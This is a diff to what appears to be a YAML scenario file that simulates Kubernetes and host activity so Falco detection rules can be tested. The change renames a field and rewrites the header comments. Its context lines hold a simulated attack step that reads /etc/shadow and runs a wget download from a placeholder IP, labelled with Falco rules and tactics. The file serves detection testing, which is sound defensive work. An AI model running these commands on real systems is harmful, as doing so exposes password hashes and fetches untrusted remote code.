@@ -1,6 +1,9 @@
-# What happens on a day in Kubernetes, and on the hosts that run Falco. Each activity happens `times` times, each time on one of `hosts`;
-# without `times`, it is noise that fills the day. A step is: rule | priority | tactics | command | file or address. A file that begins
-# with `>` is written. In a command, `{n}` is a random number. `below` are the processes between the container or service and the commands.
+# A day of activity in Kubernetes and on the hosts that run Falco.
+#
+#   times    How often the activity occurs, each time on one of `hosts`. If omitted, the activity is all-day background noise.
+#   parents  The ancestor processes between the container or service and the commands.
+#   steps    rule | priority | tactics | command | file or address. A `>` prefix marks a file write, and `{n}` in a command
+#            expands to a random number.
 
 # An attack.
 - attack: 2
@@ -8,7 +11,7 @@
   hosts: falco
   workload: shop/checkout
   user: app
-  below: [/usr/bin/java -jar checkout.jar, /usr/bin/sh]
+  parents: [/usr/bin/java -jar checkout.jar, /usr/bin/sh]
   steps:
     - Read sensitive file untrusted | Warning | credential_access | /usr/bin/cat /etc/shadow | /etc/shadow
     - Launch Ingress Remote File Copy Tools in Container | Notice | command_and_control | /usr/bin/wget -q http://198.51.100.7/k
@@ -20,7 +23,7 @@
 - times: 4
   hosts: build
   workload: ci/runner
-  below: [/usr/bin/bash build.sh]
+  parents: [/usr/bin/bash build.sh]
   steps:
     - Package manager run in a container | Notice | execution persistence | /usr/bin/apt-get install -y protobuf-compiler
     - New executable run in a container | Critical | execution persistence | /usr/bin/protoc --version
